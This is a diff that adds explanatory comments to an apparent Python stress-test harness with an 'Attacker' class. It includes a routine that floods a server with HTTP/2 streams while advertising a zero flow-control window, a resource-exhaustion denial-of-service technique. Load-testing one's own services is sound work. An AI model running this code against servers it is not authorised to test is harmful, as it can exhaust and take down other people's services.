@@ -22,6 +22,7 @@ SILENT_RECEIVERS = 128
 HOLD_SECONDS = 10
 LARGE_PAYLOAD = os.urandom(250_000).hex()
 RECURRING = {"every": "100ms", "overlap": "allow", "retry": {"attempts": 1}}
+# Filled by `@attack`: (function, callers, late) by name.
 ATTACKS = {}
 
 
@@ -46,6 +47,7 @@ def envelope(fields):
 
 
 def handshake(key):
+    """An `AuthHandshake` with the API key (field 20) and the protocol version (field 24)."""
     return envelope({2: protobuf({20: key.encode(), 24: 20})})
 
 
@@ -113,6 +115,7 @@ class Attacker(Http):
 
     async def rounds(self, pause=0):
         """Yields round numbers forever, from the attack's start. Callers take turns in a pause."""
+        # Multiples of the golden ratio spread any number of callers evenly over the pause.
         await sleep_until(self.start + pause * (self.number * 0.618 % 1))
         for number in itertools.count():
             yield number
@@ -125,6 +128,7 @@ class Attacker(Http):
         """Sends and counts a request. Returns the response, or None after a backoff."""
         self.counts["sent"] += 1
         status, text = await self.send(method, path, body, **headers)
+        # A batch reports its rejected items at the end of a successful response.
         if status in expected and not re.search(rb'"rejected":[1-9]', text[-32:]):
             self.count(True)
             return text or b"{}"
@@ -177,12 +181,14 @@ def silent_host(number):
 async def leave_http2_unread(caller, headers, accepted_prefix):
     """Opens 250 streams on each connection, with a flow-control window of zero."""
     block = hpack({":scheme": "http", ":authority": HOST, **headers})
+    # A SETTINGS frame that sets INITIAL_WINDOW_SIZE to 0, and one that acknowledges the server's.
     settings = http2_frame(4, 0, 0, struct.pack(">HI", 4, 0)) + http2_frame(4, 1, 0)
 
     async def send_requests(writer):
         writer.write(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + settings)
         for first in range(1, 500, 50):
             streams = range(first, first + 50, 2)
+            # HEADERS frames with END_STREAM and END_HEADERS. A client's stream IDs are odd.
             writer.write(b"".join(http2_frame(1, 5, stream, block) for stream in streams))
             caller.counts["sent"] += len(streams)
             await asyncio.sleep(0.1)
